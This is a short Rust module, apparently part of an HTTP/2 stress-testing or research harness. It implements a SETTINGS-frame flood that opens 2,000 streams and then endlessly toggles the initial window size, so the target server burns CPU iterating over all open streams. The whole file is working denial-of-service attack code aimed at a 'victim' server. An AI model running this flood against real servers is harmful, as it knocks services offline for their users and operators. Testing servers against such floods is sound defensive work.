//! SETTINGS flood. Every change of the initial window size makes an HTTP/2 server iterate over all
//! open streams.

use super::raw_connection::RawConnection;
use super::victim::Victim;

const CONNECTIONS: usize = 2;
const STREAMS: usize = 2_000;
/// Number of SETTINGS frames per write.
const CHANGES: u64 = 1_000;

/// Opens the streams and toggles their window between 1 and 2^30. Each change counts as a response.
pub async fn run(victim: &Victim) {
    let attacked = victim.clone();
    let flips = move |mut wire: RawConnection| {
        let victim = attacked.clone();
        async move {
            for _ in 0..STREAMS {
                wire.open("Watch/Watch");
            }
            wire.send().await?;
            loop {
                for change in 0..CHANGES {
                    wire.set_window(if change % 2 == 0 { 1 } else { 1 << 30 });
                }
                wire.send().await?;
                wire.discard();
                victim.answered(CHANGES);
                tokio::task::yield_now().await;
            }
        }
    };
    victim.on_connections(CONNECTIONS, flips).await;
}
